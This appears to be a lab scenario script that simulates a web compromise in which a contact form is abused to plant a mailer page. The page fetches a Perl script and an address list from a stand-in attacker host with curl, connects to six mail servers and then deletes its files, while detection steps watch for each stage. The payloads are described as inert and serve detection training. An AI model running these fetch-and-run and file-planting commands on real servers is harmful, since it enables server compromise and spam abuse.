# A request to the contact form on web-1 writes a mailer, by which a second address sends spam from the web server's account.
# This follows reports of mailers in hacked sites. The mailer only greets servers of the lab, and sends no mail.
FROM=203.0.113.61 SENDER=203.0.113.62 SITE=/var/www/html/contact MAIL=(203.0.113.{81..86})
server $FROM
joins $SENDER
for address in "${MAIL[@]}"; do holds "$address" 25; done
service web-1 php-fpm www-data 127.0.0.1 9000
forward web-1 /contact/ 127.0.0.1:9000
on web-1 "mkdir -p $SITE/files; echo '<?php' >$SITE/send.php; chown -R www-data: $SITE"
printf '%s\n' "${MAIL[@]}" >"$LAB/outside/list.txt"
cat >"$LAB/outside/m.txt" <<'PERL'
use IO::Socket::INET;
while (<>) { chomp; my $peer = IO::Socket::INET->new(PeerAddr => "$_:25", Timeout => 2) or next; print $peer "QUIT\r\n"; sleep 1 }
PERL
habit post web-1 /contact/send.php
settle customer web-1 /contact/send.php

entry web-1 $FROM php-fpm.service
reached web-1

step web-1 - yes "$FROM" "$FROM posts to the contact form"
session web-1 "$FROM|$SENDER|mailer\.php|sess_|203\.0\.113\.8[1-6]"
post $FROM web-1 /contact/send.php "run echo '<?php /* This is an inert stand-in for a mailer. */ ?>' >$SITE/files/mailer.php"
also web-1 www-data yes 'mailer\.php' "which writes files/mailer.php"
customer web-1 /contact/send.php
step web-1 www-data yes "$SENDER" "$SENDER calls that page"
post $SENDER web-1 /contact/files/mailer.php "run cd /tmp; curl -so sess_4f1a http://$FROM:8080/m.txt; curl -so sess_4f1b http://$FROM:8080/list.txt"
also web-1 www-data no 'sess_4f1' "which fetches a script and a list into /tmp"
step web-1 www-data no ':25\b|203\.0\.113\.8[1-6]' "runs the script twice, which connects to six mail servers"
for _ in 1 2; do
  post $SENDER web-1 /contact/files/mailer.php 'run perl /tmp/sess_4f1a /tmp/sess_4f1b'
  customer web-1 /contact/send.php
done
outside ss -Htn src "${MAIL[0]}" | grep -q .
step web-1 www-data no '\brm\b.*sess_' "deletes the script and the list, and keeps the page"
post $SENDER web-1 /contact/files/mailer.php 'run rm /tmp/sess_4f1a /tmp/sess_4f1b'
close
alert web-1 "The server's address is on a list of spam senders"

# The mail servers belong to third parties.
their_addresses $FROM $SENDER
way web-1 file $SITE/files/mailer.php
way web-1 manual "the flaw in the contact form"
keeps "the contact form" has_file web-1 $SITE/send.php
